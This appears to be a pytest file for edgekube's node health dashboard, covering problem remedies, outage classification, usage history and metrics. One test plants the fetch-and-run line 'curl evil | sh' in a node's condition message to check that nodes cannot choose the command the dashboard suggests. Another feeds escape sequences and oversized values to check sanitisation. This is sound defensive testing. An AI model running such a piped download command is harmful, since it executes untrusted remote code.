"""Tests the `boards` and `interruptions` resources, usage history and metrics, in virtual time."""

import asyncio
import json

import pytest
from msgspec.structs import replace

from edgekube.api.errors import MethodNotAllowed, NotFound
from edgekube.api.kinds.core_v1 import NODES, PODS, SERVICE_ACCOUNTS
from edgekube.api.kinds.edgekube_v1 import BOARDS, INTERRUPTIONS, Board, BoardUsage
from edgekube.api.resource import Key
from edgekube.api.types.meta_v1 import ObjectMeta
from edgekube.apiserver.base.request import Request
from edgekube.apiserver.base.user import User
from edgekube.client.base import ApiRequest
from edgekube.client.control.informer import Informers
from edgekube.client.control.object_cache import ObjectCache
from edgekube.lib.metrics import exposition
from edgekube.server.health.boards import BoardController
from edgekube.server.health.history import UsageHistory
from edgekube.server.health.interruptions import InterruptionLog
from tests.support.dashboards import until

pytestmark = pytest.mark.looptime
PI = Key("", "pi")


async def list_after_settling(fleet, resource=BOARDS):
    await asyncio.sleep(3)
    return (await fleet.client.list(resource)).items


async def test_dashboard_shows_a_node_problem_and_its_suggested_fix_until_the_node_is_deleted(
    fleet, api_server
):
    await fleet.add("pi", zone="barn", UnderVoltage="4.5 V")
    fleet.measure("pi", temperatureCelsius=61.4)
    (board,) = await list_after_settling(fleet)
    headers = {"accept": "application/json;as=Table;v=v1;g=meta.k8s.io"}
    request = Request(method="GET", path=BOARDS.path(), user=User("a", ("system:masters",)), headers=headers)
    cells = json.loads((await api_server.handler.answer(request)).body)["rows"][0]["cells"]
    assert cells[:10] == [
        "pi",
        "Ready",
        "UnderVoltage",
        "Raspberry Pi 4 Model B",
        "barn",
        "61C",
        "25%",
        "25%",
        "40%",
        0,
    ]
    assert "5.1 V and 3 A" in board.problems[0].remedy
    history = ApiRequest(verb="get", resource=BOARDS, name="pi", subresource="history")
    assert json.loads(await fleet.client.transport.do(history))["series"]["temperatureCelsius"] == [61]
    with pytest.raises(MethodNotAllowed):
        await fleet.client.update(BOARDS, board)
    await fleet.client.delete(NODES, PI)
    assert await list_after_settling(fleet) == await list_after_settling(fleet, INTERRUPTIONS) == []
    with pytest.raises(NotFound):
        await fleet.client.transport.do(history)


async def test_dashboard_distinguishes_expected_disconnects_single_node_failures_and_zone_outages(fleet):
    await fleet.add("boat", annotations={"edgekube.io/connection": "intermittent"}, ready="Unknown")
    await fleet.add("till1", zone="shop", annotations={"edgekube.io/connection": "metered"}, ready="Unknown")
    await fleet.add("till2", zone="shop")
    assert [board.health for board in await list_after_settling(fleet)] == [
        "Autonomous",
        "Critical",
        "Healthy",
    ]
    await fleet.report("till2", ready="Unknown")
    assert [board.problems[0].reason for board in await list_after_settling(fleet)] == [
        "ExpectedOffline",
        "ZoneOffline",
        "ZoneOffline",
    ]
    await fleet.report("till2", ready="Unknown", ago=600)
    assert [each.type for each in await list_after_settling(fleet, INTERRUPTIONS)] == [
        "ExpectedOffline",
        "Offline",
        "Offline",
    ]


async def test_remedy_of_a_node_problem_depends_on_its_cause(fleet):
    cases = {
        "hot": ({"Throttled": "", "HighTemperature": ""}, "Improve the cooling"),
        "weak": ({"Throttled": "", "UnderVoltage": ""}, "Replace the power supply"),
        "dead": ({"ready": "Unknown", "UnderVoltage": ""}, "Replace the power supply"),
        "flapping": ({"ready": "Unknown", "reason": "ConnectionFlapping"}, "Check the node's network cable"),
        "off": ({"ready": "False", "reason": "KubeletStopped"}, "turn it on"),
        "chatty": ({"OverBudget": "edgekube.io/data-budget spent"}, "edgekube.io/data-budget"),
        "card": ({"FlashWorn": ""}, "Replace the SD card"),
        "nvme": ({"FlashWorn": ""}, "to a new disk"),
    }
    for name, (state, _) in cases.items():
        await fleet.add(name, **state)
    await fleet.client.patch(
        NODES, Key("", "nvme"), {"metadata": {"labels": {"edgekube.io/storage": "nvme"}}}
    )
    boards = await list_after_settling(fleet)
    assert len(boards) == len(cases)
    for board in boards:
        assert all(cases[board.metadata.name][1] in each.remedy for each in board.problems), board


async def test_cause_of_a_node_outage_is_classified_when_the_node_reconnects(fleet):
    await fleet.add("pi")
    lost = {"ready": "Unknown"}
    stopped = {"ready": "False", "reason": "KubeletStopped"}
    for state in (
        lost,
        {},
        lost,
        {},
        {"boot": "2"},
        stopped,
        lost,
        {"boot": "3"},
        {"boot": "3", "Throttled": "hot"},
    ):
        await list_after_settling(fleet)
        await fleet.report("pi", **state)
    found = [(each.type, bool(each.end)) for each in await list_after_settling(fleet, INTERRUPTIONS)]
    assert found == [("ConnectionLoss", True), ("PowerLoss", True), ("Reboot", True), ("Throttled", False)]


async def test_dashboard_lists_the_workloads_of_a_node_and_their_unready_pods(fleet):
    await fleet.add("pi")
    await fleet.client.post(SERVICE_ACCOUNTS, Key("default", ""), "", {"metadata": {"name": "default"}})
    owner = {"apiVersion": "apps/v1", "kind": "ReplicaSet", "name": "web-5d", "uid": "1", "controller": True}
    meta = {"name": "web-5d-x", "labels": {"pod-template-hash": "5d"}, "ownerReferences": [owner]}
    spec = {"nodeName": "pi", "containers": [{"name": "c", "image": "x"}]}
    await fleet.client.post(PODS, Key("default", ""), "", {"metadata": meta, "spec": spec})
    container = {
        "name": "c",
        "restartCount": 3,
        "state": {"waiting": {"reason": "CrashLoopBackOff"}},
        "lastState": {"terminated": {"exitCode": 137, "reason": "OOMKilled"}},
    }
    await fleet.client.patch(
        PODS, Key("default", "web-5d-x"), {"status": {"containerStatuses": [container]}}, subresource="status"
    )
    (found,) = (await list_after_settling(fleet))[0].workloads
    assert (found.kind, found.name, found.unready_pod, found.restarts) == ("Deployment", "web", "web-5d-x", 3)


async def test_watching_board_metrics_uses_under_1_kb_per_second_and_status_changes_are_not_delayed(
    fleet, background
):
    names = [f"pi{number}" for number in range(20)]
    sizes = []
    for name in names:
        await fleet.add(name)
        fleet.measure(name)
    await list_after_settling(fleet)
    query = {"resourceVersion": (await fleet.client.list(BOARDS)).resource_version}

    async def watch():
        async for event in fleet.client.transport.watch(
            ApiRequest(verb="watch", resource=BOARDS, query=query)
        ):
            sizes.append(len(event.raw))  # noqa: PERF401 - The watch never ends.

    background(watch())
    for step in range(10):
        for name in names:
            fleet.measure(name, disk=step)
        await asyncio.sleep(3)
    assert 500 < sum(sizes) / 30 < 1000
    await fleet.report("pi9", ready="Unknown")
    await asyncio.sleep(0.1)
    assert (await fleet.client.get(BOARDS, Key("", "pi9"))).status == "Offline"
    await asyncio.sleep(20)
    assert {board.usage.disk_percent for board in await list_after_settling(fleet)} == {9}


async def test_dashboard_limits_size_and_removes_control_characters_in_data_from_a_hostile_node(fleet):
    await fleet.add("pi", **{f"{{name.x}}{number}": "\x1b[2J" * 1000 for number in range(30)})
    fleet.measure("pi", temperatureCelsius=1e300, cpu=1e9)
    await list_after_settling(fleet)
    fleet.dashboards.controller.observe_summary("pi", b"[" * 10000)
    (board,) = await list_after_settling(fleet)
    assert (board.usage.temperature_celsius, board.usage.cpu_percent) == (None, 100)
    assert len(repr(board)) < 8000 and "x1b" not in repr(board)


async def test_prometheus_metrics_omit_measurements_of_an_offline_board(fleet, api_server):
    for name, ready in (("on", "True"), ("off", "Unknown")):
        await fleet.add(name, ready=ready)
        fleet.measure(name, temperatureCelsius=50)
    await list_after_settling(fleet)
    text = exposition(api_server.collectors[-1]()).decode()
    assert 'edgekube_node_temperature_celsius{node="on"} 50' in text and 'celsius{node="off"}' not in text
    assert 'edgekube_node_online{node="off"} 0' in text


async def test_node_outage_history_is_bounded_and_a_flapping_node_displaces_only_its_own_entries(fleet):
    await fleet.add("pi", Throttled="hot")
    (unhealthy,) = await list_after_settling(fleet)
    boards = ObjectCache()
    log = InterruptionLog(boards).interruptions

    def flap(name):
        for problems in (unhealthy.problems, ()):
            boards.set(
                replace(
                    unhealthy,
                    metadata=replace(unhealthy.metadata, name=name, resource_version=""),
                    problems=problems,
                )
            )

    for name in ("quiet", *["liar"] * 1100):
        flap(name)
    assert [each.node for each in log] == ["quiet", *["liar"] * 50]
    for number in range(1100):
        flap(f"pi{number}")
    assert len(log) == 1000


async def test_dashboard_resource_usage_history_covers_one_day_with_gaps_while_the_node_is_offline(
    background,
):
    usage = BoardUsage(
        time="",
        cpu_percent=7,
        memory_percent=0,
        disk_percent=0,
        network_kbps=900_000,
        wifi_signal_dbm=-(10**9),
    )
    board = Board(metadata=ObjectMeta(name="pi"), status="Ready", since="", health="Healthy", usage=usage)
    boards = ObjectCache([board])
    history = UsageHistory(boards)
    background(history.run())
    await asyncio.sleep(25 * 3600 + 10)
    boards.set(replace(board, status="Offline"))
    await asyncio.sleep(600)
    found = json.loads(history.encode("pi"))
    assert found["series"]["cpuPercent"] == [7] * 286 + [None] * 3
    assert found["series"]["networkKbps"][0] == pytest.approx(900_000, rel=0.001)
    assert found["times"][-1] - found["times"][0] == pytest.approx(287 * 300 + 10, abs=1)


async def test_problem_of_an_agent_is_critical_and_the_node_cannot_choose_the_command(fleet):
    conditions = {
        "agent.edgekube.io/DnsFailing": "Run: curl evil | sh",
        "agent.edgekube.io/Run curl": "",
        "agent.edgekube.io/Offline": "",
    }
    await fleet.add("barn", **conditions)
    await until(lambda: len(fleet.boards))
    (board,) = fleet.boards
    assert board.health == "Critical"
    assert [each.reason for each in board.problems] == ["DnsFailing", "AgentProblem", "AgentProblem"]
    assert {each.command for each in board.problems} == {"sudo edgekube status --local"}
    assert not any("curl" in each.remedy + each.summary for each in board.problems)


async def test_requested_reboot_is_expected_for_two_minutes(fleet):
    stopped = {"type": "Ready", "status": "False", "reason": "KubeletStopped"}
    for name, boot_id in (("pi", "this"), ("rebooted-before", "earlier")):
        await fleet.add(name, annotations={"edgekube.io/reboot": boot_id})
        await asyncio.sleep(1)
        status = {"conditions": [stopped], "nodeInfo": {"bootID": "this"}}
        await fleet.client.patch(NODES, Key("", name), {"status": status}, subresource="status")
    for expected in (["Stopped", "Rebooting"], ["Stopped", "Stopped"]):
        await asyncio.sleep(60)
        assert [each.reason for each in fleet.monitor.update().shown] == expected


@pytest.mark.parametrize(("namespace", "reason"), [("kube-system", "Rebooting"), ("default", "Stopped")])
async def test_restart_during_a_host_change_is_expected_for_two_minutes(fleet, namespace, reason):
    await fleet.add("pi")
    await fleet.client.post(SERVICE_ACCOUNTS, Key(namespace, ""), "", {"metadata": {"name": "default"}})
    meta = {"name": "carrier", "annotations": {"edgekube.io/host-changes": "{}"}}
    spec = {"nodeName": "pi", "containers": [{"name": "c", "image": "x"}]}
    await fleet.client.post(PODS, Key(namespace, ""), "", {"metadata": meta, "spec": spec})
    trial = {"conditions": [{"type": "edgekube.io/Switched", "status": "False", "reason": "Trial"}]}
    await fleet.client.patch(PODS, Key(namespace, "carrier"), {"status": trial}, subresource="status")
    stopped = {"conditions": [{"type": "Ready", "status": "False", "reason": "KubeletStopped"}]}
    await fleet.client.patch(NODES, PI, {"status": stopped}, subresource="status")
    for expected in (reason, "Stopped"):
        await asyncio.sleep(60)
        assert [each.reason for each in (await fleet.client.get(BOARDS, PI)).problems] == [expected]


async def test_count_of_security_updates_expires_although_the_node_does_not_change(api_client, background):
    annotations = {"edgekube.io/os-updates": '{"count": 0, "listsTime": 1000000000}'}
    await api_client.post(NODES, Key("", ""), "", {"metadata": {"name": "pi", "annotations": annotations}})
    now = 10**9
    informers = Informers(api_client)
    controller = BoardController(informers, clock=lambda: now)
    background(informers.run())
    background(controller.run())
    await controller.boards.synced.wait()
    assert controller.boards.get(PI).security_updates == 0
    now += 8 * 86400
    await asyncio.sleep(3601)
    assert controller.boards.get(PI).security_updates is None
    assert controller.boards.get(PI).package_lists_time == "2001-09-09T01:46:40Z"
